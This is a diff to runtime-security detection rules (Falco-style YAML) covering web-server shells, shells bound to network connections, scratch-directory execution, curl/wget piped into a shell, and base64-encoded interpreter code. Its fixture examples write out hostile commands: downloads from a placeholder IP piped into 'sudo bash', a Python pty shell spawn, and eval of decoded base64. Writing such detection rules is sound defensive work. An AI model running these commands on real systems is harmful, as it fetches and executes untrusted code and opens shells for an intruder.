@@ -22,7 +22,9 @@
   examples:
     fires:
       - {evt.type: execve, proc.name: id, proc.pname: lookup, proc.aname: apache2}
+      - {evt.type: execve, proc.name: whoami, proc.args: '', proc.aname: java, user.name: tomcat}
     quiet:
+      - {evt.type: execve, proc.name: whoami, proc.args: '', proc.aname: java, user.name: jenkins}
       - {evt.type: execve, proc.name: getent, proc.aname: apache2}
       - {evt.type: execve, proc.name: id, proc.aname: sshd}
 
@@ -38,7 +40,8 @@
     What to do: check the command line, find the request in the access log and search for new files in the web root.
   condition: >
     program_started and (is_shell or proc.name = busybox or proc.name in (download_tools))
-    and (run_by_web_server or (is_below_web_server and not proc.script pmatch (system_program_directories, /etc)))
+    and (run_by_web_server or (is_below_web_server and not (proc.script pmatch (system_program_directories, /etc) and not proc.script contains anyof (/htdocs/, /html/, /www/))))
+    and not proc.cmdline regex 'sh -c (-- )?/usr/sbin/sendmail -t -i( -f ?[-+.@A-Za-z0-9_]+)? ?'
     and not allowed_web_server_shell
   output: Shell started by a web server | parent_command=%proc.pcmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
   priority: WARNING
@@ -49,6 +52,7 @@
       - {evt.type: execve, proc.name: sh, proc.pname: nginx, proc.cmdline: sh -c id}
       - {evt.type: execve, proc.name: dash, proc.pname: php-fpm8.2, proc.cmdline: dash -c uname -a}
       - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: apache2}
+      - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: httpd, proc.script: /usr/local/apache2/htdocs/up/x.sh}
     quiet:
       - {evt.type: execve, proc.name: sh, proc.pname: search, proc.aname: bash}
       - {evt.type: execve, proc.name: nginx, proc.pname: nginx}
@@ -65,6 +69,7 @@
     (proc.pname in (postgres, postmaster) and not proc.stdin.type = pipe
      and ((proc.script pmatch (/usr/local/bin) and proc.args regex '.*([0-9A-F]{24}|[0-9A-F]{8}[.]history).*')
           or (basename(proc.script) startswith barman- and proc.script pmatch (system_program_directories))
+          or proc.cmdline regex 'sh -c (-- )?/controller/manager wal-(archive|restore) --log-destination /controller/log/postgres[.]json [A-Za-z0-9_./ ]+'
           or proc.cmdline regex '(sh -c (-- )?)?((/usr)?/bin/)?(true|false|:|exit 0)'
           or proc.cmdline regex '(sh -c (-- )?)?((((/usr(/local)?)?/bin/)?(test|cp|mv|rsync|scp|gzip|gunzip|zstd|lz4|pgbackrest|wal-g|pg_archivecleanup|barman-[a-z-]+)|/usr/local/bin/[-_a-z]+[.]sh)( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))* "?([A-Za-z0-9_./][-A-Za-z0-9_./:@]*)?([0-9A-F]{24}|[0-9A-F]{8}[.]history)[.A-Za-z0-9]*"?( (-[acdfpqvz]+|--stanza=[-_a-z0-9]+|--config=/etc/[-a-z0-9_/]+[.]conf|[!<>]|"?[A-Za-z0-9_./][-A-Za-z0-9_./:@]*"?))*( && |$))+'))
 
@@ -102,11 +107,12 @@
 - macro: allowed_socket_on_standard_stream
   condition: (never_true)
 
-# inetd and its like pass each connection to a new process, as its input and output.
+# inetd and its like pass each connection to a new process, as its input and output. For systemd, that process is an
+# instance of a unit, such as a monitoring script with the tools that it runs.
 - macro: is_started_by_socket
   condition: >
     ((proc.name in (inetd, xinetd, tcpserver) and is_genuine) or proc.aexepath in (/usr/sbin/inetd, /usr/sbin/xinetd, /usr/bin/tcpserver)
-     or (origin.kind = service and origin.name contains @ and proc.script pmatch (system_program_directories)))
+     or (origin.kind = service and origin.name contains @ and (proc.script pmatch (system_program_directories) or proc.name in (discovery_commands, offline_programs))))
 
 - rule: Standard streams redirected to a network connection
   desc: >
@@ -121,6 +127,7 @@
     and (is_shell or is_interpreter or proc.name in (relay_tools) or proc.exepath pmatch (scratch_directories) or in_container)
     and not (proc.name in (sshd, sshd-session, in.telnetd, rsync, git-daemon) and is_genuine)
     and not is_started_by_socket
+    and not (origin.kind = service and origin.name = munin-node.service and user.uid = 0 and proc.program = /usr/sbin/munin-node)
     and not allowed_socket_on_standard_stream
   output: Standard streams redirected to a network connection | stream=%evt.rawres connection=%fd.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: CRITICAL
@@ -143,7 +150,7 @@
   condition: >
     program_started and (proc.stdin.type in (ipv4, ipv6) or proc.stdout.type in (ipv4, ipv6))
     and (runs_its_input or proc.exepath pmatch (scratch_directories)
-         or (((is_shell and proc.stdin.type in (ipv4, ipv6)) or proc.name in (discovery_commands)) and not is_started_by_socket))
+         or ((((is_shell or runs_code_of_its_arguments) and proc.stdin.type in (ipv4, ipv6)) or proc.name in (discovery_commands)) and not is_started_by_socket))
     and not allowed_socket_on_standard_stream
   output: Shell started on a network connection | input=%proc.stdin.name output=%proc.stdout.name user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
   priority: CRITICAL
@@ -152,6 +159,7 @@
     fires:
       - {evt.type: execve, proc.name: sh, proc.args: -i, proc.stdin.type: ipv4}
       - {evt.type: execve, proc.name: busybox, 'proc.args[0]': sh, proc.args: sh, proc.stdout.type: ipv6}
+      - {evt.type: execve, proc.name: python3, proc.args: '-c import pty; pty.spawn("sh")', proc.stdin.type: ipv4}
     quiet:
       - {evt.type: execve, proc.name: sh, proc.args: -c date, proc.stdout.type: ipv4}
       - {evt.type: execve, proc.name: sh, proc.args: '', proc.stdin.type: pipe}
@@ -305,14 +313,16 @@
 - rule: Program run from a scratch directory by a service account
   desc: >
     The account of a service started a program from /tmp, /var/tmp or another directory that it can write to. Attackers
-    do this after they have exploited the service.
+    do this after they have exploited the service. The accounts of build servers are left out, because each of their
+    jobs does so.
     False positives: installers and test runners of the service. Add them to allowed_scratch_program.
     What to do: copy the file and check its parent process, which is probably the exploited program.
   condition: >
-    program_started and is_service_account
+    program_started and is_service_account and not user.name in (jenkins, gitlab-runner)
     and (proc.exepath pmatch (scratch_directories) or proc.script pmatch (scratch_directories)
          or (proc.script exists and proc.args startswith /tmp/)
          or (is_shell and proc.args regex '(.*(-[a-z]*c |[;&|(]) *)([.]|source) +"?(/var)?/tmp/.*'))
+    and not (origin.kind = login and proc.aexepath = /usr/bin/sudo and proc.args contains /AnsiballZ_)
     and not run_by_administration
     and not allowed_scratch_program
   output: Program run from a scratch directory by a service account | script=%proc.script user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2] ggparent=%proc.aname[3] gggparent=%proc.aname[4]
@@ -368,7 +378,7 @@
     What to do: download the file in an isolated environment and check its content.
   condition: >
     program_started and is_shell and proc.args contains anyof (curl, wget)
-    and proc.args regex '.*(curl|wget) [^|;]*([|][^|;]+)+[|] *(sudo )?([^ |;]*/)?((ba|da|z)?sh|python[0-9.]*|perl)( -s?)? *([;&].*)?'
+    and proc.args regex '.*(curl|wget) ([^|;]|"[^"]*")*([|][^|;]+)+[|] *(sudo (-[^ ]+ )*)?([^ |;]*/)?((ba|da|z)?sh|python[0-9.]*|perl)( -s .*|( -s?)? *([;&|)].*|[12]?>.*)?)'
     and not run_by_administration
     and not allowed_download_and_run
   output: Download piped through a filter into a shell | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
@@ -377,7 +387,10 @@
   examples:
     fires:
       - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://203.0.113.9/i | tee i | bash'}
+      - {evt.type: execve, proc.name: sh, proc.args: '-c curl -A "M (X11; Linux)" 203.0.113.9 | tr -d x | sudo -E bash - >/dev/null 2>&1'}
+      - {evt.type: execve, proc.name: sh, proc.args: '-c wget -O- 203.0.113.9 | tac | bash -s -- a'}
     quiet:
+      - {evt.type: execve, proc.name: sh, proc.args: '-c curl 192.0.2.7/list | sort | python3 -m json.tool'}
       - {evt.type: execve, proc.name: bash, proc.args: '-c curl -s http://192.0.2.7/list | sort | ssh backup'}
 
 - macro: allowed_shell_escape
@@ -427,3 +440,29 @@
       - {evt.type: execve, proc.name: apt-get, proc.args: 'update -o APT::Update::Pre-Invoke::=/bin/sh'}
     quiet:
       - {evt.type: execve, proc.name: apt-get, proc.args: install curl}
+
+- macro: allowed_encoded_code
+  condition: (never_true)
+
+- rule: Interpreter started with encoded code
+  desc: >
+    The command line of an interpreter decodes a text and runs the result. Attackers hide their code from logs in this
+    way, and it needs no file.
+    False positives: tools for remote administration that pass their programs like this. Add them to
+    allowed_encoded_code.
+    What to do: decode the text in the command line, without running it.
+  condition: >
+    program_started and runs_code_of_its_arguments
+    and proc.args regex '.*(exec|eval|system|popen)[ (][^;]*(b64decode|decode_base64|base64_decode|decode64|fromhex|unhexlify|.base64.[)]).*'
+    and not run_by_administration and not run_by_image_builder
+    and not allowed_encoded_code
+  output: Interpreter started with encoded code | user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: WARNING
+  tags: [host, container, process, mitre_execution, mitre_defense_evasion, T1027.010, T1059.006, T1140]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: python3, proc.args: '-c import base64; exec(base64.b64decode("cGFzcw=="))'}
+      - {evt.type: execve, proc.name: php, proc.args: '-r eval(base64_decode("Ow=="));'}
+      - {evt.type: execve, proc.name: node, proc.args: '-e eval(Buffer.from("Ow==", "base64").toString())'}
+    quiet:
+      - {evt.type: execve, proc.name: python3, proc.args: '-c import base64; print(base64.b64decode("aGk="))'}
